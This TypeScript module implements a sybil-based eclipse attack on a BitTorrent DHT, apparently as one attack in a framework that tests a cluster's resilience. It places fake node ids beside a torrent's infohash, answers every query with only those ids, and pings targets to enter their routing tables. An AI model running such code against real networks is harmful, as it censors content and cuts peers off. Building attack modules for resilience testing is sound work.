/**
 * An eclipse hides one torrent from the cluster's DHT. The attacker's identities take the node ids next to the
 * infohash, so peers announce to them and ask them. They accept every announcement and never name a peer.
 * Source: Steiner et al., "Exploiting KAD: Possible Uses and Misuses", ACM CCR 37(5), 2007.
 */

import { encodeCompactAddress, type UdpSocket } from '@skep/host';
import { concatBytes } from '@skep/host/bytes';
import { BUCKET_SIZE } from '../discovery/dht/contact.ts';
import { decodeKrpc, encodeKrpc } from '../discovery/dht/krpc.ts';
import type { Attack, AttackContext } from './attack.ts';
import { repeat } from './repeat.ts';

const PING_INTERVAL_MS = 10_000;
/** Serves as token and as transaction id. The attacker checks neither. */
const unchecked = Uint8Array.of(0);

export const eclipse: Attack = (context) => ({
  // Otherwise the attacker's own node would join the swarm and connect its victims.
  options: { dht: false },
  onTorrent: ({ infoHash }, signal) => surround(context, infoHash, signal),
});

async function surround(context: AttackContext, key: Uint8Array, signal: AbortSignal): Promise<void> {
  const { net, clock } = context.host;
  const identities: { id: Uint8Array; socket: UdpSocket }[] = [];
  /** Every answer names only the attacker's identities, so it leads a lookup away from honest nodes. */
  let nodes: Uint8Array = new Uint8Array(0);
  // A lookup ends at the 8 nearest nodes, so more identities would add nothing.
  for (let number = 0; number < Math.min(context.identities, BUCKET_SIZE); number++) {
    const id = concatBytes([key.subarray(0, -4), context.host.random.bytes(4)]);
    const socket: UdpSocket = await net.bindUdp(
      { host: context.addressOf(number), port: 0 },
      (datagram, from) => {
        const query = decodeKrpc(datagram);
        if (query?.kind !== 'query') return;
        const { transactionId } = query;
        socket.send(encodeKrpc({ kind: 'response', transactionId, id, nodes, token: unchecked }), from);
      },
    );
    if (signal.aborted) return socket.close();
    signal.addEventListener('abort', () => socket.close());
    identities.push({ id, socket });
    nodes = concatBytes([nodes, id, encodeCompactAddress(socket.local)]);
  }
  // A node pings an unknown sender back, and adds it to its routing table if there is room.
  repeat(clock, PING_INTERVAL_MS, signal, () => {
    for (const { id, socket } of identities) {
      const ping = { kind: 'query', method: 'ping', transactionId: unchecked, id, readOnly: false } as const;
      for (const target of context.roster().targets) socket.send(encodeKrpc(ping), target);
    }
  });
}
